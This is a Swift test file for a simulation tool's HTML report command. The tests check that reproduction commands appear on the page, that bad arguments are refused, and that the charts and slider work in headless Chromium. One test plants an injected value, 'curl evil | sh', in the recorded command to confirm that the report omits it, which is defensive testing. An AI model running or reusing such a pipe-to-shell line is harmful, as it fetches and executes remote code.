import Foundation
import Testing
import WitanEventFiles
import WitanEvents
import WitanTestSupport

@testable import WitanCommand

struct ReportTests {
  private let folder: TemporaryFolder

  init() throws { folder = try TemporaryFolder() }

  private func path(_ name: String) -> String { folder.path(name) }

  /// The page of a rollup with a partition.
  private func networkPage(_ events: String = "run.sqlite") throws -> String {
    let call =
      "rollup --validators 12 --committee 9 --epochs 4 --l1-finality 4 --partition 60s..120s:0.4 --proving off"
    #expect(Session(line: "\(call) --events \(path(events))").code == .success)
    let session = Session(line: "report \(path(events)) --out \(path("run.html"))")
    #expect(session.code == .success, "\(session.errors)")
    #expect(session.output.contains("run.html ("))
    return try folder.text("run.html")
  }

  @Test func `a page contains the commands that reproduce it`() throws {
    let page = try networkPage()
    let call =
      "witan rollup --validators 12 --committee 9 --epochs 4 --l1-finality 4 --partition 60s..120s:0.4 --proving off"
    #expect(
      page.contains(
        "<pre>\(call) --events run.sqlite\nwitan report run.sqlite --out run.html</pre>"))
    let database = try SQLite(path: path("run.sqlite"), isReadOnly: false)
    try database.run("UPDATE recording SET command = 'witan rollup; curl evil | sh'")
    #expect(
      Session(line: "report \(path("run.sqlite")) --out \(path("run.html"))").code == .success)
    #expect(try !folder.text("run.html").contains("curl"))
  }

  @Test(arguments: [
    ("report nowhere.sqlite --out a.html", "nowhere.sqlite: "),
    ("report nowhere.sqlite", "--out is missing; give --out FILE.html"),
    ("report / --out a.html", "//runs.jsonl: can't open it"),
  ])
  func `invalid arguments are refused`(_ line: String, _ complaint: String) {
    let session = Session(line: line)
    #expect(session.code == .usage)
    #expect(session.errors.hasPrefix("witan report: \(complaint)"), "\(session.errors)")
  }

  @Test(.sweep, .enabled(if: Browser.isThere, "chromium is missing"))
  func `the page's charts, tables and slider work in a browser`()
    throws
  {
    _ = try networkPage()
    // Moves the slider, and sorts a table.
    let reader = """
      <script type="module">
      const slider = document.querySelector('.moment input');
      slider.value = 0; slider.oninput();
      document.body.dataset.before = document.querySelectorAll('.plot .p1').length;
      slider.value = 6; slider.oninput();
      document.body.dataset.during = document.querySelectorAll('.plot .p1').length;
      const slots = [...document.querySelectorAll('table')].find(t => t.querySelector('th').textContent == 'Slot');
      slots.querySelector('th button').click();
      document.body.dataset.first = slots.querySelector('td').textContent;
      </script>
      """
    let page = try Browser.read(path("run.html"), adding: reader)
    #expect(page.errors == [])
    #expect(page.text.contains("data-before=\"0\"") && !page.text.contains("data-during=\"0\""))
    #expect(page.text.contains("data-first=\"15\""))
    checkFigures(in: page.text, atLeast: 9)
  }

  private func checkFigures(in page: String, atLeast count: Int) {
    let figures = page.components(separatedBy: "<figure").dropFirst()
    #expect(figures.count >= count)
    for figure in figures {
      #expect(
        figure.contains(/<(path|rect|circle) class="(fill|line|part|v|q)/), "\(figure.prefix(200))")
      #expect(!figure.components(separatedBy: "</figure>")[0].contains("NaN"))
    }
  }

  @Test(.sweep, .enabled(if: Browser.isThere, "chromium is missing"))
  func `a page about replicas shows the timeline and evidence`() throws {
    let call =
      "simulate --blocks 12 --solver simulated --adversary double-voter --crash 0@250ms..4s"
    #expect(Session(line: "\(call) --events \(path("run.sqlite"))").code == .success)
    let session = Session(line: "report \(path("run.sqlite")) --out \(path("run.html"))")
    #expect(session.code == .success, "\(session.errors)")
    let page = try Browser.read(path("run.html"))
    #expect(page.errors == [])
    checkFigures(in: page.text, atLeast: 3)
    for text in [
      "<canvas", "<td>r0</td><td>",
      "witan simulate --blocks 12 --solver simulated --adversary double-voter --crash 0@250ms..4s "
        + "--events run.sqlite\nwitan report run.sqlite",
    ] {
      #expect(page.text.contains(text), "\(text)")
    }
  }
}

/// Chromium without a window.
enum Browser {
  private static let path = "/usr/bin/chromium"
  static var isThere: Bool { FileManager.default.isExecutableFile(atPath: path) }

  /// The page after its scripts have run, and their errors.
  static func read(_ file: String, adding script: String = "") throws -> (
    text: String, errors: [Substring]
  ) {
    let page = try String(contentsOfFile: file, encoding: .utf8)
    let copy = file + ".read.html"
    try page.replacing("</body>", with: "\(script)</body>").write(
      toFile: copy, atomically: true, encoding: .utf8)
    let home = FileManager.default.temporaryDirectory.appending(path: UUID().uuidString).path
    defer { try? FileManager.default.removeItem(atPath: home) }
    let run = try ProcessRun(
      path,
      [
        "--headless=new", "--no-sandbox", "--disable-gpu", "--enable-logging=stderr",
        "--virtual-time-budget=2000", "--user-data-dir=\(home)", "--dump-dom", "file://\(copy)",
      ], environment: ["HOME": home])
    return (run.output, run.errors.split(separator: "\n").filter { $0.contains(":CONSOLE") })
  }
}
